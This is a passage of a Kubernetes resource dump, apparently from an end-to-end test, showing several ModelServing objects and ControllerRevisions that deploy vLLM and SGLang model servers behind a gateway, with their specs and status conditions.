    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-04T14:57:42Z"
    message: Gateway controller "gangway.dev/gateway-controller" has not reported
      a status for HTTPRoute "own-claim" yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-04T14:57:42Z"
    message: asks for host "llm.e2e-v6npp.internal" on listener "http" of Gateway
      e2e-v6npp/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-04T14:57:42Z"
    message: 'WaitingForGatewayController: Gateway controller "gangway.dev/gateway-controller"
      has not reported a status for HTTPRoute "own-claim" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: own-claim-599d75bf5c
  host:
    admitted: true
    claim: e2e-v6npp/llm/http/llm.e2e-v6npp.internal
    models:
    - own-claim
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=own-claim,modelserving.volcano.sh/role-id=server-0
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: own-claim-599d75bf5c
  updatedReplicas: 1
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  annotations:
    kubectl.kubernetes.io/last-applied-configuration: |
      {"apiVersion":"workload.serving.volcano.sh/v1alpha1","kind":"ModelServing","metadata":{"name":"restricted","namespace":"e2e-v6npp"},"spec":{"gatewayRef":{"host":"llm.e2e-v6npp.internal","models":["restricted"],"name":"llm","paths":["/v1"],"sectionName":"http"},"minReadySeconds":60,"plugins":[{"name":"vllm"}],"recoveryPolicy":"None","rolloutStrategy":{"rollingUpdateConfiguration":{"maxSurge":1,"maxUnavailable":0}},"schedulerName":"volcano","template":{"leaveFailingNodes":true,"roles":[{"entryTemplate":{"spec":{"affinity":{"nodeAffinity":{"requiredDuringSchedulingIgnoredDuringExecution":{"nodeSelectorTerms":[{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"Gt","values":["76184"]}]},{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"DoesNotExist"}]}]}}},"containers":[{"args":["--max-model-len=auto","--enable-auto-tool-choice","--tool-call-parser=hermes","--reasoning-parser=qwen3"],"env":[{"name":"VLLM_LOGGING_LEVEL","value":"DEBUG"},{"name":"HF_ENDPOINT","value":"http://127.0.0.1:40851"},{"name":"HTTPS_PROXY","value":"http://proxy.example:3128"},{"name":"HTTP_PROXY","value":"http://proxy.example:3128"},{"name":"NO_PROXY","value":"localhost,127.0.0.1,0.0.0.0,.svc,.cluster.local,10.0.0.0/8,172.16.0.0/12,192.168.0.0/16,100.64.0.0/10,.e2e-v6npp"}],"image":"vllm/vllm-openai:v0.36.0","name":"vllm","resources":{"limits":{"cpu":"2","memory":"16Gi","nvidia.com/gpu":1},"requests":{"cpu":"1","memory":"6Gi"}},"securityContext":{"allowPrivilegeEscalation":false,"capabilities":{"drop":["ALL"]}}}],"securityContext":{"runAsNonRoot":true,"runAsUser":65532,"seccompProfile":{"type":"RuntimeDefault"}}}},"name":"server"}]},"weights":{"model":"org/dense"}}}
  creationTimestamp: "2027-01-04T14:57:48Z"
  generation: 1
  name: restricted
  namespace: e2e-v6npp
  uid: 2f9616d6-09aa-4dab-90fd-58d5c2f0b70c
spec:
  gatewayRef:
    host: llm.e2e-v6npp.internal
    models:
    - restricted
    name: llm
    paths:
    - /v1
    sectionName: http
  minReadySeconds: 60
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: None
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    leaveFailingNodes: true
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: VLLM_LOGGING_LEVEL
              value: DEBUG
            - name: HF_ENDPOINT
              value: http://127.0.0.1:40851
            - name: HTTPS_PROXY
              value: http://proxy.example:3128
            - name: HTTP_PROXY
              value: http://proxy.example:3128
            - name: NO_PROXY
              value: localhost,127.0.0.1,0.0.0.0,.svc,.cluster.local,10.0.0.0/8,172.16.0.0/12,192.168.0.0/16,100.64.0.0/10,.e2e-v6npp
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                cpu: "2"
                memory: 16Gi
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
            securityContext:
              allowPrivilegeEscalation: false
              capabilities:
                drop:
                - ALL
          securityContext:
            runAsNonRoot: true
            runAsUser: 65532
            seccompProfile:
              type: RuntimeDefault
      name: server
      replicas: 1
  weights:
    model: org/dense
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-04T14:57:48Z"
    message: no ServingGroup is waiting for revision restricted-554469955d
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-04T14:57:48Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-04T14:57:48Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-04T14:57:48Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-04T14:57:48Z"
    message: Gateway controller "gangway.dev/gateway-controller" has not reported
      a status for HTTPRoute "restricted" yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-04T14:57:48Z"
    message: org/dense is downloaded to each Pod, at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Resolved
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-04T14:57:48Z"
    message: asks for host "llm.e2e-v6npp.internal" on listener "http" of Gateway
      e2e-v6npp/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-04T14:57:48Z"
    message: 'WaitingForGatewayController: Gateway controller "gangway.dev/gateway-controller"
      has not reported a status for HTTPRoute "restricted" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: restricted-554469955d
  host:
    admitted: true
    claim: e2e-v6npp/llm/http/llm.e2e-v6npp.internal
    models:
    - restricted
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=restricted,modelserving.volcano.sh/role-id=server-0
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: restricted-554469955d
  updatedReplicas: 1
  weights:
  - bytes: 9
    claimName: ""
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    lastJobTime: "2027-01-04T14:57:48Z"
    model: org/dense
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  annotations:
    kubectl.kubernetes.io/last-applied-configuration: |
      {"apiVersion":"workload.serving.volcano.sh/v1alpha1","kind":"ModelServing","metadata":{"name":"sglang","namespace":"e2e-v6npp"},"spec":{"gatewayRef":{"host":"llm.e2e-v6npp.internal","models":["sglang"],"name":"llm","paths":["/v1"],"sectionName":"http"},"minReadySeconds":60,"plugins":[{"name":"sglang"}],"recoveryPolicy":"None","rolloutStrategy":{"rollingUpdateConfiguration":{"maxSurge":1,"maxUnavailable":0}},"schedulerName":"volcano","template":{"leaveFailingNodes":true,"roles":[{"entryTemplate":{"spec":{"affinity":{"nodeAffinity":{"requiredDuringSchedulingIgnoredDuringExecution":{"nodeSelectorTerms":[{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"Gt","values":["76184"]}]},{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"DoesNotExist"}]}]}}},"containers":[{"args":["--tool-call-parser=qwen","--reasoning-parser=qwen3"],"env":[{"name":"HF_ENDPOINT","value":"http://127.0.0.1:40851"}],"image":"lmsysorg/sglang:v1.0.1","name":"sglang","resources":{"limits":{"nvidia.com/gpu":1},"requests":{"cpu":"1","memory":"6Gi"}}}]}},"name":"server"}]},"weights":{"claimName":"models","model":"org/dense"}}}
  creationTimestamp: "2027-01-04T14:57:44Z"
  generation: 1
  name: sglang
  namespace: e2e-v6npp
  uid: 879af55d-379c-451f-b8dc-06a0712cbbd9
spec:
  gatewayRef:
    host: llm.e2e-v6npp.internal
    models:
    - sglang
    name: llm
    paths:
    - /v1
    sectionName: http
  minReadySeconds: 60
  plugins:
  - name: sglang
    type: BuiltIn
  recoveryPolicy: None
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    leaveFailingNodes: true
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --tool-call-parser=qwen
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:40851
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
      replicas: 1
  weights:
    claimName: models
    model: org/dense
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-04T14:57:44Z"
    message: no ServingGroup is waiting for revision sglang-88cfcfb74
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-04T14:57:44Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-04T14:57:44Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-04T14:57:44Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-04T14:57:44Z"
    message: Gateway controller "gangway.dev/gateway-controller" has not reported
      a status for HTTPRoute "sglang" yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-04T14:57:44Z"
    message: claim "models" has org/dense at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Downloaded
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-04T14:57:44Z"
    message: asks for host "llm.e2e-v6npp.internal" on listener "http" of Gateway
      e2e-v6npp/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-04T14:57:44Z"
    message: 'WaitingForGatewayController: Gateway controller "gangway.dev/gateway-controller"
      has not reported a status for HTTPRoute "sglang" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: sglang-88cfcfb74
  host:
    admitted: true
    claim: e2e-v6npp/llm/http/llm.e2e-v6npp.internal
    models:
    - sglang
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=sglang,modelserving.volcano.sh/role-id=server-0
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: sglang-88cfcfb74
  updatedReplicas: 1
  weights:
  - claimName: models
    commit: "1111111111111111111111111111111111111111"
    engineFormat: HuggingFace
    lastJobTime: "2027-01-04T14:57:44Z"
    model: org/dense
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  annotations:
    kubectl.kubernetes.io/last-applied-configuration: |
      {"apiVersion":"workload.serving.volcano.sh/v1alpha1","kind":"ModelServing","metadata":{"name":"shared-gpu","namespace":"e2e-v6npp"},"spec":{"gatewayRef":{"drainSeconds":5,"host":"llm.e2e-v6npp.internal","models":["shared-gpu"],"name":"llm","paths":["/v1"],"scaleToZero":{"holdSeconds":600,"idleSeconds":86400,"yieldSeconds":30},"sectionName":"http"},"plugins":[{"name":"vllm"}],"recoveryPolicy":"None","schedulerName":"volcano","template":{"leaveFailingNodes":true,"roles":[{"entryTemplate":{"spec":{"affinity":{"nodeAffinity":{"requiredDuringSchedulingIgnoredDuringExecution":{"nodeSelectorTerms":[{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"Gt","values":["76184"]}]},{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"DoesNotExist"}]}]}}},"containers":[{"args":["--max-model-len=auto","--enable-auto-tool-choice","--tool-call-parser=hermes","--reasoning-parser=qwen3"],"env":[{"name":"HF_ENDPOINT","value":"http://127.0.0.1:40851"}],"image":"vllm/vllm-openai:v0.36.0","name":"vllm","resources":{"limits":{"nvidia.com/gpu":1},"requests":{"cpu":"1","memory":"6Gi"}}}]}},"name":"server"}]},"weights":{"hostPath":"/mnt/models","model":"org/dense"}}}
  creationTimestamp: "2027-01-04T14:57:46Z"
  generation: 1
  name: shared-gpu
  namespace: e2e-v6npp
  uid: bfe2b094-3156-41eb-a7ea-abfa73f0a5e0
spec:
  gatewayRef:
    drainSeconds: 5
    host: llm.e2e-v6npp.internal
    models:
    - shared-gpu
    name: llm
    paths:
    - /v1
    scaleToZero:
      holdSeconds: 600
      idleSeconds: 86400
      yieldSeconds: 30
    sectionName: http
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: None
  replicas: 1
  revisionHistoryLimit: 10
  schedulerName: volcano
  template:
    leaveFailingNodes: true
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:40851
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
      replicas: 1
  weights:
    hostPath: /mnt/models
    model: org/dense
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-04T14:57:46Z"
    message: no ServingGroup is waiting for revision shared-gpu-6c4ffc5b7c
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-04T14:57:46Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-04T14:57:46Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-04T14:57:46Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-04T14:57:46Z"
    message: Gateway controller "gangway.dev/gateway-controller" has not reported
      a status for HTTPRoute "shared-gpu" yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-04T14:57:46Z"
    message: org/dense is downloaded to /mnt/models on each node, at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Resolved
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-04T14:57:46Z"
    message: asks for host "llm.e2e-v6npp.internal" on listener "http" of Gateway
      e2e-v6npp/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-04T14:57:46Z"
    message: 'WaitingForGatewayController: Gateway controller "gangway.dev/gateway-controller"
      has not reported a status for HTTPRoute "shared-gpu" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  - lastTransitionTime: "2027-01-04T14:57:46Z"
    message: the model cannot scale to zero until its route is served by Gangway's
      own Gateway with gangway-proxy, which reports requests
    observedGeneration: 1
    reason: NoDemandReports
    status: "False"
    type: Asleep
  currentReplicas: 1
  currentRevision: shared-gpu-6c4ffc5b7c
  host:
    admitted: true
    claim: e2e-v6npp/llm/http/llm.e2e-v6npp.internal
    models:
    - shared-gpu
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=shared-gpu,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: shared-gpu-6c4ffc5b7c
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  turn:
    wanted:
    - groups: "0"
      replicas: "0"
      role: server
  updateRevision: shared-gpu-6c4ffc5b7c
  updatedReplicas: 1
  weights:
  - bytes: 9
    claimName: ""
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    hostPath: /mnt/models
    lastJobTime: "2027-01-04T14:57:46Z"
    model: org/dense
    nodes:
    - node-2
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  annotations:
    kubectl.kubernetes.io/last-applied-configuration: |
      {"apiVersion":"workload.serving.volcano.sh/v1alpha1","kind":"ModelServing","metadata":{"name":"two-nodes","namespace":"e2e-v6npp"},"spec":{"gatewayRef":{"host":"llm.e2e-v6npp.internal","models":["two-nodes"],"name":"llm","paths":["/v1"],"sectionName":"http"},"minReadySeconds":60,"plugins":[{"name":"vllm"}],"recoveryPolicy":"RoleRecreate","rolloutStrategy":{"rollingUpdateConfiguration":{"maxSurge":1,"maxUnavailable":0}},"schedulerName":"volcano","template":{"leaveFailingNodes":true,"roles":[{"entryTemplate":{"spec":{"affinity":{"nodeAffinity":{"requiredDuringSchedulingIgnoredDuringExecution":{"nodeSelectorTerms":[{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"Gt","values":["76184"]}]},{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"DoesNotExist"}]}]}}},"containers":[{"args":["--pipeline-parallel-size=2","--max-model-len=auto","--enable-auto-tool-choice","--tool-call-parser=hermes","--reasoning-parser=qwen3","--kv-cache-dtype=fp8"],"env":[{"name":"HF_ENDPOINT","value":"http://127.0.0.1:40851"}],"image":"vllm/vllm-openai:v0.36.0","name":"vllm","resources":{"limits":{"nvidia.com/gpu":1},"requests":{"cpu":"1","memory":"6Gi"}}}]}},"name":"server","workerReplicas":1}]},"weights":{"claimName":"models","model":"org/dense"}}}
  creationTimestamp: "2027-01-04T14:57:52Z"
  generation: 1
  name: two-nodes
  namespace: e2e-v6npp
  uid: 5e735f2d-d5db-4bda-9ce0-182db51a801b
spec:
  gatewayRef:
    host: llm.e2e-v6npp.internal
    models:
    - two-nodes
    name: llm
    paths:
    - /v1
    sectionName: http
  minReadySeconds: 60
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    leaveFailingNodes: true
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --pipeline-parallel-size=2
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            - --kv-cache-dtype=fp8
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:40851
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
      replicas: 1
      workerReplicas: 1
  weights:
    claimName: models
    model: org/dense
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-04T14:57:52Z"
    message: no ServingGroup is waiting for revision two-nodes-6fddffcfbb
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-04T14:57:53Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-04T14:57:53Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-04T14:57:53Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-04T14:57:52Z"
    message: Gateway controller "gangway.dev/gateway-controller" has not reported
      a status for HTTPRoute "two-nodes" yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-04T14:57:53Z"
    message: claim "models" has org/dense at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Downloaded
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-04T14:57:52Z"
    message: asks for host "llm.e2e-v6npp.internal" on listener "http" of Gateway
      e2e-v6npp/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-04T14:57:52Z"
    message: 'WaitingForGatewayController: Gateway controller "gangway.dev/gateway-controller"
      has not reported a status for HTTPRoute "two-nodes" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: two-nodes-6fddffcfbb
  host:
    admitted: true
    claim: e2e-v6npp/llm/http/llm.e2e-v6npp.internal
    models:
    - two-nodes
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=two-nodes,modelserving.volcano.sh/role-id=server-0
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: two-nodes-6fddffcfbb
  updatedReplicas: 1
  weights:
  - claimName: models
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    lastJobTime: "2027-01-04T14:57:52Z"
    model: org/dense
    revision: main
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        affinity:
          nodeAffinity:
            requiredDuringSchedulingIgnoredDuringExecution:
              nodeSelectorTerms:
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: Gt
                  values:
                  - "76184"
              - matchExpressions:
                - key: nvidia.com/gpu.memory
                  operator: DoesNotExist
        containers:
        - args:
          - --enable-lora
          - --lora-modules=adapter=org/adapter
          - --max-lora-rank=16
          - --max-model-len=auto
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --served-model-name=org/dense
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          env:
          - name: HF_ENDPOINT
            value: http://127.0.0.1:40851
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
            requests:
              cpu: "1"
              memory: 6Gi
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --enable-lora
            - --lora-modules=adapter=org/adapter
            - --max-lora-rank=16
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:40851
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
    route:
      models:
      - adapter
    weightsModel: org/dense
  weights:
    additional:
    - include:
      - adapter_config.json
      - adapter_model.safetensors
      model: org/adapter
      revision: "1111111111111111111111111111111111111111"
    model: org/dense
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: fcfa7aaa0235a80d43d03ec39d50ad5e
    gangway.dev/weights-additional: org/adapter@1111111111111111111111111111111111111111
    gangway.dev/weights-bytes: "9"
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-04T14:57:38Z"
  labels:
    modelserving.volcano.sh/name: adapter
    modelserving.volcano.sh/revision: 54cdbcc66c
  name: adapter-54cdbcc66c
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: adapter
    uid: fb9baa0e-3a31-4e05-9443-4052b5e840bd
  uid: ad43dd64-8250-413d-a343-7a48a3a785e4
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - --max-model-len=auto
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --served-model-name=cpu
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          env:
          - name: HF_ENDPOINT
            value: http://127.0.0.1:40851
          - name: VLLM_CPU_KVCACHE_SPACE
            value: "1"
          image: vllm/vllm-openai-cpu:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            requests:
              cpu: "1"
              memory: 5Gi
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:40851
            - name: VLLM_CPU_KVCACHE_SPACE
              value: "1"
            image: vllm/vllm-openai-cpu:v0.36.0
            name: vllm
            resources:
              requests:
                cpu: "1"
                memory: 5Gi
      name: server
    route:
      models:
      - cpu
    weightsModel: org/dense
  weights:
    model: org/dense
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/source-hash: 35447ef188eb3658e38f3ae48e7d3cac
    gangway.dev/weights-bytes: "9"
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-04T14:57:51Z"
  labels:
    modelserving.volcano.sh/name: cpu
    modelserving.volcano.sh/revision: 6c8858b97b
  name: cpu-6c8858b97b
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: cpu
    uid: e2816d08-d5ff-4071-97ce-956ed19589d9
